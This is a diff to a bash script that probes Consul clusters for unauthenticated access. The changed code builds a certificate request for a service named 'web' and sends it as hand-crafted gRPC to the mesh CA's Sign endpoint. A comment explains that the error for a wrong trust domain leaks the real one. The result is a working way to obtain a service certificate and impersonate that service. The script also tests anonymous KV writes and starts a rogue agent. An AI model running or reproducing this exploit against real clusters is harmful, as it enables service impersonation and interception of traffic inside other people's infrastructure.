@@ -8,21 +8,22 @@ try_api() { # URL: prints what a request without a token can do there
     if [[ $(curl -sk -m 3 -X PUT -d x "$1/v1/kv/stranger") == true ]]; then echo Write; fi
 }
 
-call_grpc() { # URL METHOD: sends standard input as the first field of a request to the CA of the mesh
-    python3 -c 'import sys
+request_certificate() { # DATACENTER URL TRUST_DOMAIN: of a service, from the CA of the mesh. Prints the whole answer.
+    openssl req -new -newkey ec -pkeyopt ec_paramgen_curve:P-256 -nodes -keyout /dev/null -subj /CN=web \
+        -addext "subjectAltName=URI:spiffe://$3/ns/default/dc/$1/svc/web" 2>/dev/null |
+        python3 -c 'import sys
 text = sys.stdin.buffer.read()
-message = b"\n" + bytes([len(text) & 127 | 128, len(text) >> 7]) + text if text else b""
+message = b"\n" + bytes([len(text) & 127 | 128, len(text) >> 7]) + text
 sys.stdout.buffer.write(b"\0" + len(message).to_bytes(4, "big") + message)' |
-        curl -sk -m 2 -H 'Content-Type: application/grpc' --data-binary @- \
-            "$1/hashicorp.consul.connectca.ConnectCAService/$2" | tr -d '\0' || :
+        curl -isk -m 2 -H 'Content-Type: application/grpc' --data-binary @- \
+            "$2/hashicorp.consul.connectca.ConnectCAService/Sign" | tr -d '\0' || :
 }
 
-try_grpc() { # DATACENTER URL: asks for the certificate of a service
-    local domain request
-    domain=$(call_grpc "$2" WatchRoots </dev/null | grep -aoE '[0-9a-f-]{36}\.consul') || return 0
-    request=$(openssl req -new -newkey ec -pkeyopt ec_paramgen_curve:P-256 -nodes -keyout /dev/null -subj /CN=web \
-        -addext "subjectAltName=URI:spiffe://${domain%%$'\n'*}/ns/default/dc/$1/svc/web" 2>/dev/null)
-    if [[ $(call_grpc "$2" Sign <<<"$request") == *'BEGIN CERTIFICATE'* ]]; then echo Impersonate; fi
+try_grpc() { # DATACENTER URL
+    local domain
+    # With ACLs, only a token gets the CA's roots. But the refusal of a wrong trust domain names the right one.
+    domain=$(request_certificate "$@" wrong.consul | grep -aoE '[0-9a-f-]{36}\.consul') || return 0
+    if [[ $(request_certificate "$@" "$domain") == *'BEGIN CERTIFICATE'* ]]; then echo Impersonate; fi
 }
 
 try_agent() { # DATACENTER SERVER [HCL]: starts an agent on this machine, and prints what it can do
